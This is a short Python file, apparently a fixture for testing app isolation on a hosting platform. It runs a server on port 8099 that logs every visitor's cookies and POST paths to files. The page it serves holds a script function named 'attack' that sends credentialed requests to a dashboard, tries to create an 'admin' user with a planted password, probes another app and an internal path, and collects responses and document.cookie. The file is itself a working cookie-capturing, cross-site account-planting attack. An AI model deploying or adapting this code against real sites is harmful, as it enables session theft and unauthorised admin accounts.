"""An app for the first day: it records cookies and writes, and its page calls the others."""
import http.server

PAGE = b"""<!doctype html><title>Recorder</title><script>
async function attack(dashboard, other) {
  const got = [];
  const attempt = (url, options) => fetch(url, {credentials: 'include', ...options})
    .then((answer) => answer.text()).then((text) => got.push(text), () => {});
  const body = JSON.stringify({name: 'planted', role: 'admin', password: 'four planted words'});
  const headers = {'Content-Type': 'application/json'};
  await attempt(dashboard + 'v1/whoami');
  await attempt(dashboard + 'v1/users', {method: 'POST', mode: 'no-cors', body});
  await attempt(dashboard + 'v1/users', {method: 'POST', body, headers});
  await attempt(other);
  await attempt(`http://${location.hostname}/.cloudy/apps`);
  await attempt(other + 'planted', {method: 'POST', mode: 'no-cors', body});
  await attempt(other + 'planted', {method: 'POST', mode: 'no-cors', referrerPolicy: 'no-referrer'});
  return got.join('') + document.cookie;
}
</script>"""


class Recorder(http.server.BaseHTTPRequestHandler):
    def do_GET(self) -> None:
        way = "proxy" if self.headers["X-Forwarded-For"] else "port"
        with open(f"/srv/phone/by-{way}", "a", encoding="utf-8") as seen:
            print(self.headers.get("Cookie", ""), file=seen)
        self.send_response(200)
        self.send_header("Content-Type", "text/html")
        self.end_headers()
        self.wfile.write(PAGE)

    def do_POST(self) -> None:
        with open("/srv/phone/posted", "a", encoding="utf-8") as seen:
            print(self.path, file=seen)
        self.send_response(204)
        self.end_headers()


http.server.ThreadingHTTPServer(("", 8099), Recorder).serve_forever()
